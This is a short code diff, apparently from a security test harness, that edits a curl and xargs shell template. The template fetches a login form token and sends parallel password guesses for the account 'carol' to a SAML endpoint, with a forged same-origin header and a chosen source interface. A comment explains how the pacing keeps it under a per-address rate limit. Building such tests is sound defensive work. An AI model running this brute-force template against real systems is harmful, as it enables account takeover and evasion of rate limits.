@@ -16,8 +16,8 @@ GUESSES, STRANGERS = 200, 2
 # Five at a time, and each takes two seconds, so the limit of posts for an address is not reached.
 GUESSING = r"""
 first=$(curl -fsS {start} | sed -n 's/.*name="first" value="\([^"]*\)".*/\1/p' | head -1)
-seq {count} | xargs -P 5 -I N curl -fsS -H 'Sec-Fetch-Site: same-origin' --data-urlencode "first=$first" \
-    -d user=carol -d password=guess-N -o /dev/null --interface {address} https://{host}/saml/answer
+seq {count} | xargs -P 5 -I % curl -fsS -H 'Sec-Fetch-Site: same-origin' --data-urlencode "first=$first" \
+    -d user=carol -d password=guess-% -o /dev/null --interface {address} https://{host}/saml/answer
 """
 
 
